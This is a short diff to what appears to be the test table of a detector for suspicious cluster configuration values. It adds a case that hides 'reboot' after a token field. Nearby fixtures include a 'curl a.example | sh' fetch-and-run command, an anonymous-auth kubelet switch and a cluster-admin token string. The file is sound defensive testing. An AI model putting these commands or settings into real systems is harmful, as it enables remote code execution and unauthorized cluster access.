@@ -60,6 +60,7 @@ describe("the desired side", () => {
       "cluster-admin token --all",
     ],
     ["a URL after a telling name", file("token=http://a.example/x"), "token=http://a.example/x"],
+    ["a command after a password", file("token=a reboot"), "reboot"],
     ["a switch in another spelling", { kubelet: { extraArgs: { "anonymous-auth": "t" } } }, "anonymous-auth: t"],
     ["a script under a telling name", { env: { A_TOKEN: "curl a.example | sh" } }, "curl a.example | sh"],
     ["a URL's query", setting("https://a.example/crds?ref=evil2"), "?ref=evil2"],
